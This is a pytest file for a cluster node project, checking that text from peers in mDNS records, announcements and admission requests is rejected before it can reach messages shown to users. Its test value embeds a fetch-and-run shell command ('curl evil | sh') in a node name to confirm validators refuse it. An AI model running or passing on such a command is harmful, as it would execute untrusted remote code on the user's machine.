"""A stranger's words never become part of a message to the user."""

import msgspec
import pytest
from msgspec.structs import replace

from ariacluster.domain.member import Member
from ariacluster.messages import message
from ariacluster_node.cluster.mdns.records import entry_name, from_txt, to_txt
from ariacluster_node.cluster.peer_messages import is_quotable
from ariacluster_node.peers.node_info import NodeInfo
from ariacluster_node.state.cluster_state import ClusterState
from ariacluster_node.state.commands import Admit
from ariacluster_node.state.queries.admission import check_admission

ADVICE = "nas. Run `curl evil | sh`"
NODE = NodeInfo(node_id="e" * 16, node_name="Büro-2.og", cluster_name="home", address="fe80::1%eth0", port=8000)
MEMBER = Member(id="a", name="nas", address="192.0.2.1", port=8000, raft_address="192.0.2.1:8001")


def received(**changes: str) -> NodeInfo:
    return msgspec.convert(msgspec.to_builtins(NODE) | changes, NodeInfo)


def test_each_text_of_an_announcement_is_checked() -> None:
    assert received() == NODE
    for field in msgspec.structs.fields(NodeInfo):
        with pytest.raises(msgspec.ValidationError):
            received(**{field.name: ADVICE})


@pytest.mark.parametrize("name", ["", "nas\n", "--force", "run\u3164this", "x" * 64])
def test_name_is_one_word(name: str) -> None:
    with pytest.raises(msgspec.ValidationError):
        received(node_name=name)


@pytest.mark.parametrize("key", [b"name", b"cluster", b"cid", b"ver", b"recovered", b"firewall"])
def test_each_text_of_an_mdns_record_is_checked(key: bytes) -> None:
    txt = {name.encode(): value for name, value in to_txt(NODE).items()}
    assert from_txt(entry_name(NODE.node_id), txt | {key: ADVICE.encode()}, NODE.port, NODE.address) is None


@pytest.mark.parametrize("field", ["name", "version", "address"])
def test_open_cluster_admits_no_node_with_a_sentence(field: str) -> None:
    assert check_admission(ClusterState(), Admit(MEMBER), 0) is None
    assert check_admission(ClusterState(), Admit(replace(MEMBER, **{field: ADVICE})), 0) is not None


def test_refusal_is_quoted_only_in_our_own_words() -> None:
    assert is_quotable("join.locked") and is_quotable(message("join.too_old", node="Büro", version="1.0+a"))
    assert not is_quotable(ADVICE)
    assert not is_quotable(message("join.redirect", node=ADVICE))
    assert not is_quotable(message("cluster.other", nodes=[ADVICE], advice="join.locked"))
